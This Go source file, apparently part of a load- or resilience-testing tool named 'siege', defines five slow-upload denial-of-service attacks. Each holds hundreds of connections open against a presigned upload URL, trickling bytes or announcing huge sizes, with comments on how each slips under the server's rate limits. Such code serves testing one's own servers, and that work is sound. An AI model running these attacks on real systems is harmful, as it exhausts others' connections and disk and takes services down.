package siege

import (
	"context"
	"net"
	"net/http"
	"time"
)

// uploads returns attacks that use a leaked URL to occupy the server with unfinished uploads.
func uploads() []Attack {
	return []Attack{
		{Name: "slow-upload", Connections: 600, PerSecond: 200, Pause: 5 * time.Second, Holds: true, misuse: slowUpload},
		{Name: "steady-upload", Connections: 560, PerSecond: 200, Pause: time.Second, Holds: true, misuse: steadyUpload},
		{Name: "brisk-upload", Connections: 280, PerSecond: 200, Pause: time.Second, Fast: true, Holds: true, misuse: briskUpload},
		{Name: "greedy-upload", Connections: 400, PerSecond: 100, Pause: time.Second, Holds: true, misuse: greedyUpload},
		// More per second would keep the disk busy, like any other uploads.
		{Name: "held-upload", Connections: 10, PerSecond: 1, Pause: time.Second, Fast: true, Holds: true, misuse: heldUpload},
	}
}

// slowUpload announces 64 MiB and sends one byte every 10 s.
func slowUpload(ctx context.Context, t *Target, c net.Conn) int {
	return sendPaced(ctx, c, append(presigned(http.MethodPut, t.PutURL, 64<<20), 0), 1, 10*time.Second)
}

// steadyUpload announces 64 MiB and sends 18 KiB per second, like a client with a slow connection.
func steadyUpload(ctx context.Context, t *Target, c net.Conn) int {
	return sendPaced(ctx, c, presigned(http.MethodPut, t.PutURL, 64<<20), 18<<10, time.Second)
}

// briskUpload announces 64 MiB and sends 140 KiB per second. The server demands 128 KiB per second from a key
// that has most requests, and counts only payload. From two addresses, the attack occupies 500 requests.
func briskUpload(ctx context.Context, t *Target, c net.Conn) int {
	return sendPaced(ctx, c, presigned(http.MethodPut, t.PutURL, 64<<20), 14<<10, 100*time.Millisecond)
}

// greedyUpload announces 5 GiB, sends 300 KiB and then 1.5 KiB a second. A server that reserves
// space for the announced size runs out of it.
func greedyUpload(ctx context.Context, t *Target, c net.Conn) int {
	return sendPaced(ctx, c, append(presigned(http.MethodPut, t.PutURL, 5<<30), make([]byte, 300<<10)...), 1536, time.Second)
}

// heldUpload sends 4 MiB except for the last 2,000 bytes, and then one byte every 30 s. It holds disk
// space, and its average rate stays high for an hour.
func heldUpload(ctx context.Context, t *Target, c net.Conn) int {
	const size = 4 << 20
	return sendPaced(ctx, c, append(presigned(http.MethodPut, t.PutURL, size), make([]byte, size-2000+1)...), 1, 30*time.Second)
}

// sendPaced sends first, and then size bytes per interval until a write fails. It returns the status of the
// response, or 0 if there is none.
func sendPaced(ctx context.Context, c net.Conn, first []byte, size int, interval time.Duration) int {
	status := make(chan int, 1)
	go func() { status <- readStatus(c) }() // ends with the connection
	tick := time.NewTicker(interval)
	defer tick.Stop()
	for next, piece := first, make([]byte, size); ctx.Err() == nil; next = piece {
		if _, err := c.Write(next); err != nil {
			break
		}
		select {
		case <-ctx.Done():
		case <-tick.C:
		}
	}
	return <-status
}
